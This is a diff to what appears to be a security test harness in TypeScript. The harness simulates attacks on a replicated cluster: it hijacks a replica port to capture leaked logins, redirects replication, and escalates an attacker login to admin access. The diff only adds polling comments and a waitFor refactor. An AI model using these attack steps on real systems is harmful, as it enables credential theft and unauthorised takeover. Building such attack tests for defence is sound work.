@@ -33,6 +33,7 @@ export async function hijackReplicaPort(cluster: LiveCluster): Promise<LoginAtte
     const getCapturedLogins = () =>
       Promise.resolve(findLeakedLogins(cluster, listener.getReceivedText().join("")));
     if (cluster.topology.security.auth === "off") return await getCapturedLogins();
+    // allow-poll: a timeout means that the attack has failed
     const logins = await pollUntil(
       async () => ((await getCapturedLogins()).length > 0 ? getCapturedLogins() : null),
       POLL_OPTIONS,
@@ -70,6 +71,7 @@ async function escalatePrivileges(cluster: LiveCluster, logins: LoginAttempt[]):
     await Promise.allSettled(logins.map(redirectReplication));
     const hasAdminAccess = async () =>
       (await probeAccess(cluster, [ATTACKER_LOGIN])).includes("administer") || null;
+    // allow-poll: a timeout means that the attack has failed
     await pollUntil(hasAdminAccess, POLL_OPTIONS);
     return [...logins, ATTACKER_LOGIN];
   } finally {
@@ -102,8 +104,11 @@ async function captureLoginsOverTls(cluster: LiveCluster, port: number): Promise
   try {
     // Wait for two connections per Sentinel, so that every Sentinel has seen the certificate.
     const expectedConnections = 2 * cluster.listSentinelIds().length;
-    if ((await pollUntil(async () => connectionCount >= expectedConnections || null, POLL_OPTIONS)) === null)
-      throw new Error(`only ${connectionCount} connections arrived on the stopped node's port`);
+    await waitFor(
+      `${expectedConnections} connections on the stopped node's port`,
+      async () => connectionCount >= expectedConnections || null,
+      { ...POLL_OPTIONS, describeState: () => ({ connectionCount }) },
+    );
     return findLeakedLogins(cluster, received);
   } finally {
     server.close();
